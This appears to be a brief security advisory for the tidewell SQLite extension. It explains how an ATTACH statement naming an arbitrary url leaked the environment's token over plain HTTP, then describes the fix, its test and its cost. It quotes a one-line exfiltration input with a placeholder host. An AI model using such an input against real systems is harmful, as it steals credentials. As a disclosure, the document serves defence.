# One ATTACH sent the process's token to any host

## How it showed

On a read-only connection, `ATTACH 'file:x?url=http://HOST'` sent the token from the environment to that host, in plain
HTTP.

## The cause

The environment's token was paired with whatever `url` the name had.

## The fix

It is used only if each of the name's controllers is in `TIDEWELL_URL`, or is the default. A name can still pair a
`token_file` whose path its author knows with any `url`, since that is how a program reaches a second cluster. Untrusted
SQL therefore needs `SQLITE_LIMIT_ATTACHED` at 0, as it does to keep it out of local files.

## The test

`tokens::the_environments_token_goes_only…`, in `crates/tidewell/tests/sqlite`.

## What it cost

A program that has the URL only in the name, and the token only in the environment, is denied until it sets
`TIDEWELL_URL` or `token_file`.
